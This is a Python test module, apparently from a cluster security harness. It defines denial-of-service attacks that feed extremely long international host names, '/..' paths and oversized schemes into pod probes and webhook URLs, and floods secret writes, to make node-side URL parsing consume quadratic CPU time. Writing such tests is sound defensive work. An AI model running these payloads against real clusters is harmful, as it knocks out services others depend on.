"""Attacks with URLs that are slow to parse. The time to convert an international host name grows with the square of its length."""

import json
import time

from admission import SECRETS, named, webhooks
from attacker import PODS, make_privileged, pod_spec
from cluster import expect

# Each letter takes three bytes. A host may have 253 bytes.
LETTERS = "".join(map(chr, range(0x4E00, 0x4E00 + 999)))
LONGEST_HOST = LETTERS[:84]


def hosts_of_probes(attacker):
    """The node parses a probe's URL each second. The first pod's host has a megabyte; the others are at the limits."""
    make_privileged(attacker)
    for number, host in enumerate([f"{LETTERS}." * 330] + [LONGEST_HOST] * 30):
        probe = {"periodSeconds": 1, "httpGet": {"host": host, "port": 80, "path": "/a/.." * 1_600}}
        spec = pod_spec(nodeName=f"n{attacker.leader}")
        spec["containers"][0] |= {"readinessProbe": probe, "livenessProbe": probe | {"failureThreshold": 100}}
        attacker.ask("POST", PODS, json.dumps(named(f"p{number}", spec=spec), ensure_ascii=False))
    expect(attacker.codes[201] >= 30, "too few pods were accepted")
    time.sleep(10)


def url_in_the_scheme_of_a_probe(attacker):
    """For each `..` at the start of a path, the parser reads the user's name again."""
    spec = pod_spec(nodeName=f"n{attacker.leader}")
    scheme = "http://" + "<" * 700_000 + "@a" + "/.." * 250_000 + "#"
    spec["containers"][0]["readinessProbe"] = {"periodSeconds": 1, "httpGet": {"scheme": scheme, "port": 80}}
    attacker.ask("POST", PODS, named("p", spec=spec))
    time.sleep(5)


def hosts_of_webhooks(attacker):
    """The node parses a webhook's URL for each call. 1,500 writes each call up to 1,000 webhooks."""
    webhooks(attacker, "long", 600, "secrets", f"https://{LETTERS[:675]}")  # beyond the limit
    for name in "ab":
        expect(webhooks(attacker, name, 500, "secrets", f"https://{LONGEST_HOST}") == 201, "the webhooks were refused")
    attacker.repeat(lambda _: attacker.ask("POST", f"{SECRETS}?dryRun=All", named("s"), node=attacker.follower), 1_500, threads=500, seconds=5)
